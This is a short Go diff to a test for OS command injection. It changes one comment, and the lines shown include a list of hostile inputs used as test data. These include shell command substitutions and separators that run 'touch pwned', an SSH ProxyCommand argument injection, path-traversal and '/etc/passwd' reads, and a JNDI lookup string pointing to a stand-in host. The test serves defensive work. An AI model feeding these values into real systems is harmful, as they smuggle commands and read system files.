@@ -15,7 +15,7 @@ import (
 var commands = []string{"$(touch pwned)", "`touch pwned`", ";touch pwned", "| touch pwned", "\ntouch pwned\n", "&& touch pwned", "-oProxyCommand=touch pwned", "--help", "--output=pwned",
 	"../../pwned", "/etc/passwd", "v1%2f..", "..", ".", "%2e%2e%2fpwned", "C:\\pwned", "file:///etc/passwd", "${jndi:ldap://evil/x}", "pwned\x00.raw"}
 
-// Every string of every request is a string.
+// Request strings are only ever data.
 func TestOSCommandInjection(t *testing.T) {
 	dir := t.TempDir()
 	t.Chdir(dir)
